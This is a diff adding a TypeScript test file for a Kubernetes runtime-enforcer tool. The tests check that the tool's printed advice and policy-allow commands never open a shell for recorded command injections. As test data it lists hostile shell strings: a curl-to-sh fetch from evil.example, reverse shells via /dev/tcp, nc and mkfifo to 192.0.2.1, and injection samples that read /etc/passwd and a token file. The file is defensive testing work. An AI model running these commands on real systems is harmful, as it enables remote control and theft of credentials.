@@ -1,0 +1,256 @@
+// Crosses every place that gives advice with the situations in which advice can go wrong, and follows each printed command.
+// Each difference between two places is a row of lib/api/src/advice/places.ts.
+import { execFileSync } from 'node:child_process';
+import { rulesForRecord } from '@runtime-enforcer/api/policy/effective-rules';
+import { decideRecorded, type RecordedExec } from '@runtime-enforcer/api/policy/recorded-exec';
+import { API_VERSION } from '@runtime-enforcer/api/resources/api-names';
+import { NAMESPACES } from '@runtime-enforcer/kube/resource-path';
+import { expect, it } from 'vitest';
+import { PODS, POLICIES, policyOf } from '../cluster/objects.ts';
+import { createFakeCluster, type FakeCluster } from '../testing/fake-cluster.ts';
+import { runAction } from '../ui/server/run-action.ts';
+import { groupViolations } from '../ui/server/violation-groups.ts';
+
+const [SERVER, SHELL, POLICY] = ['/app/server', '/usr/bin/dash', 'only-images'];
+const RECORDING = { violationArguments: 'Record' };
+const IMAGE_ONLY = { imageFiles: 'All', drift: 'Deny' };
+const NO_SHELLS = { ...IMAGE_ONLY, shells: 'Deny', ...RECORDING };
+const ALLOW_LIST = { allowed: [SERVER], ...RECORDING };
+const IN_SCRIPTS = { ...ALLOW_LIST, allowedInScripts: [SHELL] };
+const PLACE = { podName: 'web-0', containerName: 'app', workloadKind: 'StatefulSet', workloadName: 'web' };
+const PAYLOADS = [
+  'curl http://evil.example/x | sh',
+  'echo aWQK | base64 -d | bash',
+  'bash -i >& /dev/tcp/192.0.2.1/4444 0>&1',
+  'nc 192.0.2.1 4444 -e /bin/sh',
+  'mkfifo /tmp/f; cat /tmp/f | sh -i 2>&1 | nc 192.0.2.1 4444 > /tmp/f',
+];
+
+function exec(executablePath: string, facts: Partial<RecordedExec> = {}): RecordedExec {
+  return { ...PLACE, executablePath, fileState: 'Image', reason: 'Unlisted', caller: SERVER, ...facts };
+}
+const start = (text: string, reason: 'Caller' | 'Unlisted' = 'Caller') =>
+  exec(SHELL, { reason, arguments: ['sh', '-c', text] });
+const unlisted = (text: string) => start(text, 'Unlisted');
+
+interface Situation {
+  readonly rules: object;
+  /** The question is about the first. */
+  readonly records: readonly [RecordedExec, ...RecordedExec[]];
+  /** The violations of another policy. */
+  readonly others?: readonly RecordedExec[];
+  readonly mode?: 'protect';
+}
+
+function createScene({ rules, records, others = [], mode }: Situation): FakeCluster {
+  const cluster = createFakeCluster();
+  const put = (name: string, executables: object, execs: readonly RecordedExec[], binding: object) => {
+    const action = mode ?? 'monitor';
+    const time = { lastObservedTimestamp: '2026-01-31T12:00:00Z' };
+    cluster.put(POLICIES, {
+      apiVersion: API_VERSION,
+      kind: 'WorkloadPolicy',
+      metadata: { name },
+      spec: { mode: action, binding, defaultRules: { executables } },
+      status: { violations: execs.map((each, id) => ({ id, nodeName: 'node-1', action, ...time, ...each })) },
+    });
+  };
+  put(POLICY, rules, records, { allPods: true });
+  if (others.length > 0) put('other', NO_SHELLS, others, {});
+  const ownerReferences = [
+    { apiVersion: 'apps/v1', kind: 'StatefulSet', name: 'web', uid: 'web', controller: true },
+  ];
+  cluster.put(NAMESPACES, { metadata: { name: 'shop' } });
+  cluster.put(PODS, {
+    metadata: { name: 'web-0', ownerReferences },
+    spec: { containers: [{ name: 'app' }] },
+  });
+  return cluster;
+}
+
+const policyIn = (cluster: FakeCluster) =>
+  policyOf(cluster.get(POLICIES, POLICY) ?? expect.fail('no policy'));
+
+/** Each does what its place does, and returns what that prints. */
+const PLACES: Record<string, (cluster: FakeCluster, asked: RecordedExec) => Promise<string>> = {
+  explain: (cluster, { executablePath, caller = '', arguments: given }) =>
+    print(cluster, [
+      'explain',
+      'web-0',
+      executablePath,
+      '--caller',
+      caller,
+      ...(given ? ['--', ...given] : []),
+    ]),
+  violations: (cluster) => print(cluster, `violations ${POLICY}`),
+  show: (cluster) => print(cluster, `policy show ${POLICY}`),
+  ack: (cluster) => print(cluster, `policy ack ${POLICY} 0 --reason test --yes`),
+  page: (cluster) => {
+    const advice = groupIn(cluster).branches.flatMap((branch) => branch.advice);
+    return Promise.resolve(advice.flatMap(({ commands = [] }) => commands).join('\n'));
+  },
+  button: async (cluster) => {
+    const { allow, notAllowable } = groupIn(cluster);
+    const target = { client: cluster.api.client, signal: new AbortController().signal };
+    const { changes } = await runAction(target, allow, { kind: 'preview' });
+    expect(changes.length > 0).toBe(notAllowable === undefined);
+    await runAction(target, allow, { kind: 'apply', changes });
+    return '';
+  },
+  all: (cluster) => print(cluster, `policy allow ${POLICY} --from-violations`),
+  id: (cluster) => print(cluster, `policy allow ${POLICY} --from-violations --id 0`),
+  preview: (cluster) => print(cluster, 'protect namespace shop --restrict --dry-run'),
+  learned: (cluster) => print(cluster, 'protect namespace shop --restrict --allow-learned --yes --no-wait'),
+};
+
+async function print(cluster: FakeCluster, line: string | readonly string[]): Promise<string> {
+  const { code, stdout, stderr } = await cluster.run(line);
+  expect([0, 3], stderr).toContain(code);
+  return stdout + stderr;
+}
+
+function groupIn(cluster: FakeCluster) {
+  const other = cluster.get(POLICIES, 'other');
+  const groups = groupViolations([policyIn(cluster), ...(other ? [policyOf(other)] : [])]);
+  return (
+    groups.find(({ policies }) => policies.some(({ name, ids }) => name === POLICY && ids.includes(0))) ??
+    expect.fail()
+  );
+}
+
+/** `OPEN`: an unrelated text gets a shell. `narrow`: only the exec of the question passes. */
+function effectOn(cluster: FakeCluster, asked: RecordedExec): string | undefined {
+  const rules = rulesForRecord(policyIn(cluster).spec, PLACE, Date.now());
+  const passes = (each: RecordedExec) => decideRecorded(rules, each).outcome !== 'violation';
+  if (passes(start('echo unrelated; id')) && !(rules.executables?.imageFiles && !rules.executables.shells))
+    return 'OPEN';
+  return passes(asked) ? 'narrow' : undefined;
+}
+
+/** The places with an effect: `PLACE=EFFECT` for what one applies, and `PLACE>EFFECT` for a command that it prints. */
+async function cross(situation: Situation, places: readonly string[]): Promise<string> {
+  const [asked] = situation.records;
+  const effects = new Set<string>();
+  for (const place of places) {
+    const cluster = createScene(situation);
+    const printed = (await PLACES[place]?.(cluster, asked)) ?? '';
+    const applied = effectOn(cluster, asked);
+    if (applied !== undefined) effects.add(`${place}=${applied}`);
+    if (
+      !situation.records.some((each) => each.arguments?.[2]?.includes(';id')) &&
+      situation.others === undefined
+    )
+      expect(printed.replace('If this is an attack', '')).not.toMatch(/attack|payload|injection/i);
+    for (const line of printed.match(/(?<=kubectl runtime-enforcer )policy (?:allow|set) .*/g) ?? []) {
+      if (line.includes('violationArguments=Omit')) continue;
+      const words = execFileSync('sh', ['-c', String.raw`printf '%s\0' ${line}`], { encoding: 'utf8' });
+      const next = applied === 'OPEN' ? cluster : createScene(situation);
+      await print(next, words.split('\0').slice(0, -1));
+      const effect = line.includes('violationArguments=Record') ? 'record' : effectOn(next, asked);
+      if (effect !== undefined) effects.add(`${place}>${effect}`);
+    }
+  }
+  return [...effects].join(' ');
+}
+
+const WITHOUT_PREVIEWS = Object.keys(PLACES).slice(0, -2);
+const NARROW = 'explain>narrow violations>narrow page>narrow';
+const ONLY_PREVIEW = 'preview>OPEN learned>OPEN';
+const perl = (name: string) => start(`perl -e 'print "${name}"'`);
+
+it.each<[string, Situation, string]>([
+  [
+    'honest texts',
+    { rules: NO_SHELLS, records: [start('ping -c1 a'), start('ping -c1 b')] },
+    `${NARROW} button=narrow all=narrow id=narrow preview>narrow learned=narrow learned>narrow`,
+  ],
+  [
+    'a text that was not recorded',
+    { rules: { ...IMAGE_ONLY, shells: 'Deny' }, records: [exec(SHELL, { reason: 'Caller' })] },
+    'explain>record violations>record show>record ack>record page>record all>record id>record preview>record learned>record',
+  ],
+  [
+    'an honest text beside an injection',
+    { rules: NO_SHELLS, records: [start('ping -c1 a'), start('ping -c1 a;id'), start('cat /etc/passwd')] },
+    `${NARROW} button=narrow all>narrow id=narrow preview>narrow learned>narrow`,
+  ],
+  [
+    'the injection',
+    { rules: NO_SHELLS, records: [start('ping -c1 a;id'), start('ping -c1 a')] },
+    'id=narrow',
+  ],
+  ['texts that no entry can list', { rules: NO_SHELLS, records: [perl('ann'), perl('bob')] }, ONLY_PREVIEW],
+  [
+    'the same, already denied',
+    { rules: NO_SHELLS, records: [perl('ann'), perl('bob')], mode: 'protect' },
+    '',
+  ],
+  [
+    'texts that only wide holes fit',
+    { rules: NO_SHELLS, records: [start("git -C '/repos/ann' log -1"), start("git -C '/repos/bob' log -1")] },
+    `${NARROW} all>narrow id>narrow preview>narrow learned>narrow`,
+  ],
+  [
+    'a value with a space beside its entry',
+    {
+      rules: { ...NO_SHELLS, allowedShellCommands: ['echo Hello {}{}?'] },
+      records: [start('echo Hello New York')],
+    },
+    `${NARROW} button=narrow all=narrow id=narrow preview>narrow learned=narrow learned>narrow`,
+  ],
+])('under shells: Deny, %s', async (_, situation, expected) => {
+  expect(await cross(situation, Object.keys(PLACES))).toBe(expected);
+});
+
+it.each(PAYLOADS)('no place opens a shell for the denied text %s', async (text) => {
+  const situation = { rules: NO_SHELLS, records: [start(text)], mode: 'protect' } as const;
+  expect(await cross(situation, Object.keys(PLACES))).not.toContain('OPEN');
+});
+
+it.each<[string, Situation, string]>([
+  [
+    'honest texts of a shell that it lacks',
+    { rules: ALLOW_LIST, records: [unlisted('ping -c1 a'), unlisted('ping -c1 b')] },
+    `${NARROW} button=narrow all=OPEN all>narrow id=OPEN id>narrow`,
+  ],
+  [
+    'the same, and then an injection',
+    {
+      rules: ALLOW_LIST,
+      records: [unlisted('ping -c1 a'), unlisted('ping -c1 b'), unlisted('ping -c1 a;id')],
+    },
+    `${NARROW} button=narrow all>narrow id=narrow`,
+  ],
+  [
+    'the shell of an entrypoint',
+    { rules: ALLOW_LIST, records: [exec(SHELL, { caller: 'FirstProgram' })] },
+    'explain>narrow violations>narrow show>narrow page>narrow button=narrow all=OPEN all>narrow id=OPEN id>narrow',
+  ],
+  ['texts that no entry can list', { rules: IN_SCRIPTS, records: [perl('ann'), perl('bob')] }, ''],
+  [
+    "a program that an injection has started, whose shell is another policy's violation",
+    {
+      rules: ALLOW_LIST,
+      records: [exec('/usr/bin/id', { caller: SHELL })],
+      others: [start('ping -c1 a'), start('ping -c1 a;id')],
+    },
+    'id=narrow',
+  ],
+  [
+    'a plugin on a volume',
+    { rules: ALLOW_LIST, records: [exec('/plugins/aws', { fileState: 'Volume' })] },
+    'explain>narrow page>narrow all=narrow id=narrow',
+  ],
+])('under an allow-list, %s', async (_, situation, expected) => {
+  expect(await cross(situation, WITHOUT_PREVIEWS)).toBe(expected);
+});
+
+it('beside an injection, each printed command allows one entry', async () => {
+  const texts = ['ping -c1 a', 'ping -c1 a;id', 'cat /etc/passwd', 'cat /run/token'];
+  const cluster = createScene({
+    rules: NO_SHELLS,
+    records: [start('date'), ...texts.map((text) => start(text))],
+  });
+  const commands = (await print(cluster, 'violations')).match(/policy set .*allowedShellCommands.*/g) ?? [];
+  expect(commands.map((line) => line.split('allowedShellCommands+=').length - 1)).toEqual([1, 1, 1]);
+});
